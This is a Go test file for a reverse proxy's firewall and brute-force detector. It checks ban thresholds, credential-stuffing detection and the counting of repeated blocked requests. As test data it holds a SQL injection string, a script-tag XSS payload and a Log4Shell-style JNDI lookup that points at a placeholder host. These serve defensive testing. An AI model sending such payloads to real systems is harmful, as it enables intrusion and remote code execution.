package proxy

import (
	"fmt"
	"io"
	"net/http"
	"net/netip"
	"strconv"
	"strings"
	"testing"
	"time"

	"sluice/internal/issuer"
	"sluice/internal/testkit/long"
	"sluice/tenant/auth"
	"sluice/tenant/store"
	"sluice/waf/bans"
	"sluice/waf/detector"
)

// series is a request that is sent again and again. In its texts, # stands for the number of the attempt.
type series struct {
	line, header, body string
	chunked            bool
}

// rejectingFixture has the detector's default counts, and a service that always responds with 401.
type rejectingFixture struct {
	*fixture
	address netip.Addr // of the last caller
}

func newRejectingFixture(t *testing.T, firewallMode string) *rejectingFixture {
	g := newFixture(t, http.HandlerFunc(func(w http.ResponseWriter, r *http.Request) {
		_, _ = io.Copy(io.Discard, r.Body)
		w.WriteHeader(http.StatusUnauthorized)
	}), `
routes: [{path: /*, service: app, cost: 0}, {path: /open, service: app, auth: none, cost: 0}]
waf: {mode: "`+firewallMode+`", engine: {time: 1m}, detector: {mode: enforce, logins: {/verify: [401], /auth/me: []}}}
`, "trusted_proxies: [127.0.0.1]")
	g.apply(strings.Replace(g.text, "auth:\n", "auth:\n  api_keys: {}\n", 1))
	return &rejectingFixture{g, netip.MustParseAddr("203.0.113.0")}
}

// newCaller returns a function that sends a series from a new address, with a new credential of a kind.
func (g *rejectingFixture) newCaller(t *testing.T, kind string, s series) func(attempt int) (status int) {
	g.address = g.address.Next()
	address := g.address.String()
	token := func(subject string) string {
		return "Authorization: " + g.token(issuer.Claims{Tenant: "acme", Subject: subject})
	}
	credential := token(address)
	switch kind {
	case "key":
		credential = g.addKey(t, auth.NewKey("slc", auth.NewKeyID()), store.Key{})
	case "imported key":
		credential = g.addKey(t, "summer"+address, store.Key{})
	}
	return func(attempt int) int {
		numbered := strings.NewReplacer("#", strconv.Itoa(attempt)).Replace
		switch kind {
		case "renewed token":
			credential = token(address)
		case "many accounts":
			credential = token(fmt.Sprint(address, "-", attempt))
		}
		headers := []string{credential, numbered("X-Forwarded-For: 10.0.0.#, " + address)}
		if s.header != "" {
			headers = append(headers, numbered(s.header))
		}
		var body io.Reader = strings.NewReader(numbered(s.body))
		if s.chunked {
			body = io.MultiReader(body)
		}
		method, target, _ := strings.Cut(numbered(s.line), " ")
		defer g.awaitVerdicts()
		return g.do(method, target, body, headers...).StatusCode
	}
}

// count sends a series as a new caller, and returns its highest count for a rule. It is 0 if nobody is a suspect.
func (g *rejectingFixture) count(t *testing.T, rule detector.Rule, kind string, s series, status int) int {
	t.Helper()
	send := g.newCaller(t, kind, s)
	began := time.Now()
	for attempt := range seriesLength {
		if got := send(attempt); got != status {
			t.Fatalf("%s, %+v: got %d, want %d", kind, s, got, status)
		}
	}
	highest := 0
	for _, suspect := range g.deps.Detector.Suspects(time.Now(), 1000) {
		if suspect.Rule == rule && suspect.Seen.After(began) {
			highest = max(highest, int(suspect.Count))
		}
	}
	return highest
}

// seriesLength is below all counts that lead to a ban.
const seriesLength = 9

const jsonType = "Content-Type: application/json"

func TestAVerifiedGuesserIsBannedAfterAHundredGuessesWhereverTheyAre(t *testing.T) {
	long.Test(t)
	g := newRejectingFixture(t, "off")
	check := func(kind string, s series) {
		send := g.newCaller(t, kind, s)
		put(t, g.deps.Bans, bans.Detected, bans.Block, g.address.String()) // so the verdict needs no other callers
		guesses := 0
		for guesses < 120 && send(guesses) == http.StatusUnauthorized {
			guesses++
		}
		if guesses != 100 {
			t.Errorf("%s, %+v: %d guesses, want 100", kind, s, guesses)
		}
	}
	for _, s := range []series{
		{line: "POST /unlock", header: jsonType, body: `{"password": "#"}`},
		{line: "GET /unlock", body: "code=#"},
		{line: "GET /unlock", body: "code=#", chunked: true},
		{line: "GET /unlock?code=#"},
		{line: "HEAD /unlock/#"},
		{line: "GET /unlock;code=#"},
		{line: "GET /unlock", header: "X-OTP: #"},
		{line: "GET /unlock", header: "X-Code-#: 1"},
		{line: "GET /unlock", header: "X-Forwarded-Access-Token: #"},
		{line: "GET /unlock", header: "Cookie: theme=dark; otp=#"},
		{line: "GET /unlock", header: "Host: customer#.example"},
	} {
		check("key", s)
		check("token", s)
	}
	check("key", series{line: "GET /unlock", header: "Authorization: Basic #"})
	check("key", series{line: "GET /unlock", header: "Authorization: Bearer #"})
}

func TestOnlyAVerifiedCallersReadOutsideLoginsIsARepeat(t *testing.T) {
	g := newRejectingFixture(t, "off")
	for _, c := range []struct {
		kind   string
		sent   series
		repeat bool
	}{
		{"key", series{line: "GET /crm?page=1", header: "Cookie: a=b"}, true},
		{"key", series{line: "HEAD /crm", header: "X-Request-ID: request-#"}, true},
		{"token", series{line: "GET /crm", header: "Traceparent: #"}, true},
		{"token", series{line: "GET /auth/me"}, true},
		{"renewed token", series{line: "GET /crm"}, true},
		{"many accounts", series{line: "GET /crm"}, false},
		{"imported key", series{line: "GET /crm"}, false},
		{"token", series{line: "GET /open"}, false},
		{"token", series{line: "POST /crm"}, false},
		{"token", series{line: "GET /crm", body: "a"}, false},
		{"token", series{line: "GET /login"}, false},
		{"token", series{line: "GET /account/otp?code=1"}, false},
		{"token", series{line: "GET /verify?code=1"}, false},
	} {
		got := g.count(t, detector.BruteForce, c.kind, c.sent, http.StatusUnauthorized)
		if (got < seriesLength) != c.repeat {
			t.Errorf("%+v: %d of %d requests count", c, got, seriesLength)
		}
	}
}

func TestRenewingATokenIsNoCredentialStuffing(t *testing.T) {
	g := newRejectingFixture(t, "off")
	for kind, want := range map[string]bool{"renewed token": false, "many accounts": true} {
		got := g.count(t, detector.Stuffing, kind, series{line: "POST /crm"}, http.StatusUnauthorized)
		if (got > 1) != want {
			t.Errorf("%s: %d different credentials", kind, got)
		}
	}
}

func TestOnlyAWholeBlockedRequestOfAVerifiedCallerIsARepeat(t *testing.T) {
	long.Test(t)
	const query = "?q=%27+OR+1%3D1--"
	padded := `{"q": "<script>alert(1)</script>",` + strings.Repeat(" ", 20<<10)
	g := newRejectingFixture(t, "block")
	for i, c := range []struct {
		kind   string
		sent   series
		repeat bool
	}{
		{"key", series{line: "GET /search" + query}, true},
		{"renewed token", series{line: "POST /search", header: jsonType, body: padded + `"n": 1}`}, true},
		{"key", series{line: "POST /search", header: jsonType, body: padded + `"n": 1}`, chunked: true}, true},
		{"key", series{line: "POST /search", header: jsonType, body: padded + `"n": #}`}, false},
		{"key", series{line: "POST /search" + query, header: "Content-Type: image/png", body: "\x89PNG#"}, false},
		{"key", series{line: "GET /search" + query + "#"}, false},
		{"key", series{line: "GET /search" + query, header: "Cookie: n=#"}, false},
		{"key", series{line: "GET /search" + query, header: "X-AppGW-Trace-Id: #"}, true},
		{"key", series{line: "GET /search", header: "Baggage: ${jndi:ldap://a.example/#}"}, false},
		{"imported key", series{line: "GET /search" + query}, false},
		{"key", series{line: "GET /open" + query}, false},
	} {
		got := g.count(t, detector.Attacks, c.kind, c.sent, http.StatusForbidden)
		if (got < seriesLength) != c.repeat {
			t.Errorf("case %d, %s: %d of %d requests count", i, c.sent.line, got, seriesLength)
		}
	}
	g = newRejectingFixture(t, "detect")
	got := g.count(t, detector.Attacks, "key", series{line: "GET /search" + query}, http.StatusUnauthorized)
	if got != seriesLength {
		t.Errorf("%d of %d attacks that reach the service count", got, seriesLength)
	}
}
